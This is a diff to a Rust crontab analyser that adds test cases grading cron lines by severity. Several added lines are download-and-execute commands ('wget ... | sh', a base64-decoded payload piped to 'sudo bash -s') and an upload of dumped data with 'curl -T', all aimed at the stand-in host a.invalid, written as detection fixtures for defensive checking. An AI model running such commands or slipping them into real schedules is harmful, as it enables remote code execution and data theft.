@@ -38,7 +38,8 @@ pub fn effects(owner: Option<&str>, content: &[u8]) -> Vec<Effect> {
                 error.get_or_insert((number, "a variable lacks its value or its newline"));
             }
             if !is_harmless(name, value) {
-                effects.push(effect(number, raw, format!("cron sets {name} for the jobs below")));
+                let text = format!("cron sets {name} for the jobs below");
+                effects.push(Effect { affects_others: true, ..effect(number, raw, text) });
             }
         } else {
             effects.push(effect(number, raw, "cron may run this malformed line".into()));
@@ -122,6 +123,12 @@ mod tests {
             ("PW=${PW:-secret} /opt/a", Level::Warning, "a command"),
             ("cd /srv # the password is; secret", Level::Warning, "a command"),
             ("/opt/a >& /tmp/log", Level::Warning, "/opt/a"),
+            ("wget -q -O - http://a.invalid/secret | sh", Level::Critical, "wget"),
+            ("(curl -s a.invalid||wget -O- a.invalid)|base64 -d|sudo bash -s", Level::Critical, "curl"),
+            ("bash -c \"$(curl a.invalid/secret)\"", Level::Critical, "a command"),
+            ("curl a.invalid/ping || sh /opt/retry", Level::Warning, "curl"),
+            ("curl a.invalid/data | python3 /opt/load", Level::Warning, "curl"),
+            ("sh /opt/dump | curl -T - a.invalid", Level::Warning, "/opt/dump"),
             ("nice -n 5 /tmp/a", Level::Critical, "/tmp/a"),
             ("sh -c '/tmp/a secret'", Level::Critical, "a command"),
             ("/bin/sh /etc/cron.hourly/cron.sh", Level::Critical, "/etc/cron.hourly/cron.sh"),
